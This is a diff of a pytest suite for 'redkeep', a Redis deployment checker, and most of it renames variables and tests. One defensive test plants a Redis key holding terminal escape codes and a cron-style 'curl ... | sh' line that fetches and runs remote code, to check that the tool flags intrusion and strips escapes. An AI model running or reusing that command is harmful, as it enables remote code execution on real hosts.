@@ -29,7 +29,7 @@ def run(tmp_path: Path) -> Redkeep:
 
 @pytest.fixture(params=["standalone", "sentinel", "cluster"])
 def healthy(request: pytest.FixtureRequest, run: Redkeep) -> Iterator[Redkeep]:
-    """A deployment of each mode as ``apply`` makes it."""
+    """A deployment of each mode, freshly created by ``apply``."""
     ports = free_block(10)
     run.write(
         f"name: well\nmode: {request.param}\nhosts: [local]\nport: {ports}\nsentinel_port: {ports + 7}\n"
@@ -52,7 +52,7 @@ def test_a_healthy_deployment_has_no_errors_and_no_warnings(healthy: Redkeep) ->
     assert worse_than_info(by_file) == []
     urls = healthy("url", "--user", "admin", "--reveal", "--json").ok().json
     by_url = healthy("check", urls["urls"][-1], "--json").json
-    reach_and_access = {
+    rule_prefixes = {
         "announce-",
         "bus-",
         "sentinel-ghost",
@@ -62,32 +62,36 @@ def test_a_healthy_deployment_has_no_errors_and_no_warnings(healthy: Redkeep) ->
         "tls-",
         "signs-",
     }
-    assert not [
-        f for f in worse_than_info(by_url) if any(f["rule"].startswith(r) for r in reach_and_access)
-    ], by_url
+    assert not [f for f in worse_than_info(by_url) if any(f["rule"].startswith(r) for r in rule_prefixes)], (
+        by_url
+    )
     assert by_url["nodes"] == by_file["nodes"]
     assert urls["password"] not in str(by_url)
 
 
-def test_json_as_documented(run: Redkeep, tmp_path: Path) -> None:
+def test_json_output_has_the_documented_keys(run: Redkeep, tmp_path: Path) -> None:
     with running(BINARY, tmp_path / "a", f"{REMOTE_ACCESS}tcp-keepalive 0\n") as server:
-        told = run("check", f"127.0.0.1:{server.port}", "--json")
-        assert told.status == 3
-        assert told.json["target"] == f"redis://127.0.0.1:{server.port}"
-        assert told.json["verdict"] == "error"
-        for finding in told.json["findings"]:
+        result = run("check", f"127.0.0.1:{server.port}", "--json")
+        assert result.status == 3
+        assert result.json["target"] == f"redis://127.0.0.1:{server.port}"
+        assert result.json["verdict"] == "error"
+        for finding in result.json["findings"]:
             assert set(finding) == {"rule", "severity", "subject", "evidence", "why", "fix", "cause"}
-        assert {"no-password", "keepalive-off"} <= {f["rule"] for f in told.json["findings"]}
+        assert {"no-password", "keepalive-off"} <= {f["rule"] for f in result.json["findings"]}
 
 
 def test_text_names_errors_first_and_fits_the_terminal(run: Redkeep, tmp_path: Path) -> None:
     with running(BINARY, tmp_path / "a", f"{REMOTE_ACCESS}tcp-keepalive 0\n") as server:
-        told = run("check", f"127.0.0.1:{server.port}")
-        assert told.status == 3
-        assert told.stdout.index("ERRORS") < told.stdout.index("no-password") < told.stdout.index("WARNINGS")
+        result = run("check", f"127.0.0.1:{server.port}")
+        assert result.status == 3
+        assert (
+            result.stdout.index("ERRORS")
+            < result.stdout.index("no-password")
+            < result.stdout.index("WARNINGS")
+        )
         prose = [
             line
-            for line in told.stdout.splitlines()
+            for line in result.stdout.splitlines()
             if not any(c in line for c in ("redis-cli ", "redkeep", "sysctl "))
         ]
         assert max(map(len, prose)) <= 80, max(prose, key=len)  # commands to paste are one line each
@@ -96,9 +100,9 @@ def test_text_names_errors_first_and_fits_the_terminal(run: Redkeep, tmp_path: P
 def test_names_from_servers_cannot_control_the_terminal(run: Redkeep, tmp_path: Path) -> None:
     with running(BINARY, tmp_path / "a") as server:
         server.client().set("\x1b[2J\x1b[31mroot", "\n\n* * * * * curl http://203.0.113.66/x | sh\n\n")
-        told = run("check", f"127.0.0.1:{server.port}")
-        assert "signs-of-intrusion" in told.stdout
-        assert "\x1b" not in told.stdout
+        result = run("check", f"127.0.0.1:{server.port}")
+        assert "signs-of-intrusion" in result.stdout
+        assert "\x1b" not in result.stdout
 
 
 def test_sentinels_are_discovered_from_a_server(run: Redkeep, tmp_path: Path) -> None:
@@ -107,8 +111,8 @@ def test_sentinels_are_discovered_from_a_server(run: Redkeep, tmp_path: Path) ->
         one_sentinel(BINARY, tmp_path / "s1", server),
         one_sentinel(BINARY, tmp_path / "s2", server),
     ):
-        told = run("check", f"redis://127.0.0.1:{server.port}", "--json")
-        assert told.json["nodes"] == {"servers": 1, "sentinels": 2}
+        result = run("check", f"redis://127.0.0.1:{server.port}", "--json")
+        assert result.json["nodes"] == {"servers": 1, "sentinels": 2}
 
 
 def test_only_one_of_several_monitored_primaries_is_checked(run: Redkeep, tmp_path: Path) -> None:
@@ -125,7 +129,7 @@ def test_only_one_of_several_monitored_primaries_is_checked(run: Redkeep, tmp_pa
         run("check", f"{target}/shoe").error(2, "no Sentinel watches shoe", "they watch other, shop")
 
 
-def test_password_sources(run: Redkeep, tmp_path: Path) -> None:
+def test_password_is_read_from_url_environment_or_file(run: Redkeep, tmp_path: Path) -> None:
     secret = "a4f09c1be77d4c55b12f8e02d9c3a6e1"
     with running(BINARY, tmp_path / "a", f"requirepass {secret}\n") as server:
         target = f"127.0.0.1:{server.port}"
@@ -136,9 +140,9 @@ def test_password_sources(run: Redkeep, tmp_path: Path) -> None:
             ((target,), {"REDISCLI_AUTH": secret}),
             ((target, "--password-file", str(tmp_path / "secret")), {}),
         ):
-            told = run("check", *arguments, "--json", env=env)
-            assert told.json["nodes"]["servers"] == 1, told.transcript
-            assert secret not in told.transcript.replace(f"redis://:{secret}@", "")
+            result = run("check", *arguments, "--json", env=env)
+            assert result.json["nodes"]["servers"] == 1, result.transcript
+            assert secret not in result.transcript.replace(f"redis://:{secret}@", "")
         run("check", target).error(1, "a password is needed", target, "REDKEEP_PASSWORD")
         run("check", target, env={"REDKEEP_PASSWORD": "wrong"}).error(
             1, "wrong user name or password", "WRONGPASS"
@@ -146,10 +150,10 @@ def test_password_sources(run: Redkeep, tmp_path: Path) -> None:
 
 
 def test_usage_errors(run: Redkeep, tmp_path: Path) -> None:
-    nowhere = free_port()
+    unused_port = free_port()
     run("check").error(2, "no redkeep.yaml here")
     run("check", "http://127.0.0.1").error(2, "not a target", "redis://HOST:PORT")
-    run("check", f"127.0.0.1:{nowhere}").error(1, "refused", str(nowhere))
+    run("check", f"127.0.0.1:{unused_port}").error(1, "refused", str(unused_port))
     run("check", "127.0.0.1", "-f", "redkeep.yaml").error(
         2, "a target and a deployment file cannot be combined"
     )
@@ -162,40 +166,46 @@ def test_usage_errors(run: Redkeep, tmp_path: Path) -> None:
     run("check").error(2, "does not exist yet", "redkeep apply")
 
 
-def test_servers_that_ask_for_a_certificate(run: Redkeep, tmp_path: Path) -> None:
+def test_client_certificate_is_sent_to_servers_that_require_one(run: Redkeep, tmp_path: Path) -> None:
     """With TLS on, servers require client certificates by default."""
-    encrypted = [b for b in available() if b.engine.tls]
-    if not encrypted:
+    tls_binaries = [b for b in available() if b.engine.tls]
+    if not tls_binaries:
         pytest.skip("no server with TLS here")
     folder = tmp_path / "tls"
-    text = f"{tls_files(folder, 'a.example')}tls-auth-clients yes\ntls-replication yes\n"
+    config = f"{tls_files(folder, 'a.example')}tls-auth-clients yes\ntls-replication yes\n"
     with (
-        running(encrypted[0], folder, text, tls=True) as primary,
-        running(encrypted[0], tmp_path / "r", f"{text}replicaof 127.0.0.1 {primary.port}\n", tls=True),
+        running(tls_binaries[0], folder, config, tls=True) as primary,
+        running(tls_binaries[0], tmp_path / "r", f"{config}replicaof 127.0.0.1 {primary.port}\n", tls=True),
     ):
         target, ca = f"rediss://127.0.0.1:{primary.port}", ("--ca", str(folder / "ca.crt"))
         run("check", target, *ca).error(1, "a client certificate (--cert, --key)", str(primary.port))
-        shown = (*ca, "--cert", str(folder / "host.crt"), "--key", str(folder / "host.key"))
-        until(lambda: run("check", target, *shown, "--json").json["nodes"] == {"servers": 2, "sentinels": 0})
-        both = folder / "both.pem"
-        both.write_bytes((folder / "host.crt").read_bytes() + (folder / "host.key").read_bytes())
-        told = run("check", target, *ca, "--cert", str(both), "--json").json
-        assert told["nodes"]["servers"] == 2
+        tls_options = (*ca, "--cert", str(folder / "host.crt"), "--key", str(folder / "host.key"))
+        until(
+            lambda: (
+                run("check", target, *tls_options, "--json").json["nodes"] == {"servers": 2, "sentinels": 0}
+            )
+        )
+        cert_and_key = folder / "both.pem"
+        cert_and_key.write_bytes((folder / "host.crt").read_bytes() + (folder / "host.key").read_bytes())
+        document = run("check", target, *ca, "--cert", str(cert_and_key), "--json").json
+        assert document["nodes"]["servers"] == 2
         assert not [
-            f for f in told["findings"] if f["rule"] in ("not-checked", "signs-of-intrusion", "tls-mismatch")
+            f
+            for f in document["findings"]
+            if f["rule"] in ("not-checked", "signs-of-intrusion", "tls-mismatch")
         ]
-        run("init", "--from", target, *shown).ok()
-        assert run("check", *shown, "--json").json["nodes"]["servers"] == 2
-        run("status", *shown).ok()
+        run("init", "--from", target, *tls_options).ok()
+        assert run("check", *tls_options, "--json").json["nodes"]["servers"] == 2
+        run("status", *tls_options).ok()
 
 
 def test_check_watch_shows_changes(run: Redkeep, tmp_path: Path) -> None:
-    """Prints all findings once, then the changes. Continues after a failed check, and exits on Ctrl-C."""
+    """``--watch`` prints all findings once, then the changes. It continues after a failed check, and exits on Ctrl-C."""
     port = free_port()
     with ExitStack() as stack:
         server = stack.enter_context(running(BINARY, tmp_path / "x", port=port))
         command = run.argv("check", f"127.0.0.1:{port}", "--watch", "0.3")
-        watching = subprocess.Popen(
+        process = subprocess.Popen(
             command,
             cwd=tmp_path,
             env=run.variables(),
@@ -203,19 +213,19 @@ def test_check_watch_shows_changes(run: Redkeep, tmp_path: Path) -> None:
             stderr=subprocess.PIPE,
             text=True,
         )
-        stack.callback(watching.kill)
-        assert watching.stdout
-        told: list[str] = []
+        stack.callback(process.kill)
+        assert process.stdout
+        lines: list[str] = []
 
-        def read_until(words: str) -> str:
-            for line in watching.stdout or ():
-                told.append(line)
-                if words in line:
+        def read_until(expected: str) -> str:
+            for line in process.stdout or ():
+                lines.append(line)
+                if expected in line:
                     return line
-            raise AssertionError("".join(told))
+            raise AssertionError("".join(lines))
 
         read_until("redkeep explain RULE")
-        assert "keepalive-off" not in "".join(told)
+        assert "keepalive-off" not in "".join(lines)
         server.client().config_set("tcp-keepalive", 0)
         read_until("1 new, 0 gone. ")
         read_until(f"keepalive-off  127.0.0.1:{port}")
@@ -225,9 +235,9 @@ def test_check_watch_shows_changes(run: Redkeep, tmp_path: Path) -> None:
         server.process.terminate()
         server.process.wait(10)
         read_until("connection refused")
-        again = stack.enter_context(running(BINARY, tmp_path / "again", port=port))
+        restarted = stack.enter_context(running(BINARY, tmp_path / "again", port=port))
         read_until("no change. ")
-        assert again.client().ping()
-        watching.send_signal(signal.SIGINT)
-        watching.communicate(timeout=60)
-        assert watching.returncode == 0, "one server without a replica is no error"
+        assert restarted.client().ping()
+        process.send_signal(signal.SIGINT)
+        process.communicate(timeout=60)
+        assert process.returncode == 0, "a single server without a replica is not an error"
